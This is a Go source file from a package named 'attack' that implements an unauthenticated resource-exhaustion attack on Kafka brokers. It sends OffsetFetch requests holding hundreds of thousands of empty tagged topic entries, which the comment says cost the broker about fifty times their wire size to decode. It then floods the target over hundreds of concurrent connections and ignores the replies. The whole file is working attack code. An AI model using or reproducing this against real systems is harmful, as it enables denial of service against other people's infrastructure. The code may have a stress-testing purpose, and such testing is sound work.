package attack

import (
	"context"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// EmptyLists sends requests whose elements take three bytes on the wire, and
// fifty times that once they are decoded and answered. It needs no rights.
func EmptyLists(ctx context.Context, t Target) error {
	req := kmsg.NewPtrOffsetFetchRequest()
	req.Version = 8
	req.Groups = make([]kmsg.OffsetFetchRequestGroup, 1)
	req.Groups[0].Topics = make([]kmsg.OffsetFetchRequestGroupTopic, 10_000)
	for i := range req.Groups[0].Topics {
		req.Groups[0].Topics[i].UnknownTags.Set(0, nil) // each is decoded into a map
	}
	small := frame(req)

	req.Groups[0].Topics = make([]kmsg.OffsetFetchRequestGroupTopic, 750_000)
	for i := range req.Groups[0].Topics {
		req.Groups[0].Topics[i].UnknownTags.Set(0, nil)
	}
	large := frame(req)

	done := make(chan error)
	go func() { done <- crowd(ctx, 10, t.dial, ignoringReplies(large)) }()
	err := crowd(ctx, 500, t.dial, ignoringReplies(small))
	<-done
	return err
}
